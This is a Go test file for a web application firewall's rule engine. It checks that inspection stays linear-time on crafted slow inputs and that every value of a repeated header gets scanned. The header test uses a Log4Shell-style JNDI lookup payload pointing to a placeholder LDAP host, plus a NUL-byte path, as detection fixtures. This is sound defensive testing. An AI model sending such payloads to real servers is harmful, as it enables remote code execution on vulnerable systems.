package crs

import (
	"strings"
	"testing"
	"time"

	"sluice/internal/testkit/attacks"
	"sluice/internal/testkit/long"
	"sluice/internal/testkit/race"
)

// Inspecting text that is made to be slow takes linear time. With nested quotes, libinjection once took quadratic
// time, which meant seconds.
func TestLongValuesAreNoTrap(t *testing.T) {
	long.Test(t)
	race.Skip(t)
	e := ruleSetOf(t, Profile{Paranoia: 1, Second: true})
	set := &Settings{Threshold: 5, Limits: DefaultLimits}
	for _, text := range []string{"'", `''`, `\'`, "a'", "a=", "<a", "<a b='", "&#", "/*", "{{"} {
		took := func(size, times int) time.Duration {
			r := post("/", typeJSON, `{"note":`+string(attacks.JSON(strings.Repeat(text, size/len(text))))+`}`)
			least := time.Hour
			for range 5 {
				begin := processorTime(t)
				for range times {
					e.Inspect(r, set)
				}
				least = min(least, processorTime(t)-begin)
			}
			return least
		}
		if short, long := took(16<<10, 8), took(128<<10, 1); long > 4*short {
			t.Errorf("%q: 8 x 16 KB take %v, 128 KB take %v", text, short, long)
		}
	}
}

// The engine reads a header in the random order of a map, so the request is inspected many times.
func TestEachValueOfARepeatedFieldIsInspected(t *testing.T) {
	e := ruleSetOf(t, Profile{Paranoia: 1, Second: true})
	r := get("/a%00")
	r.Header["X-Note"] = []string{"${jndi:ldap://a.example/x}", "1"}
	for range 100 {
		if v := e.Inspect(r, &Settings{Threshold: 5, Limits: DefaultLimits}); v.Score != 15 {
			t.Fatalf("rules %v with the score %d, want 15: twice the NUL, once the expression", ids(v), v.Score)
		}
	}
}
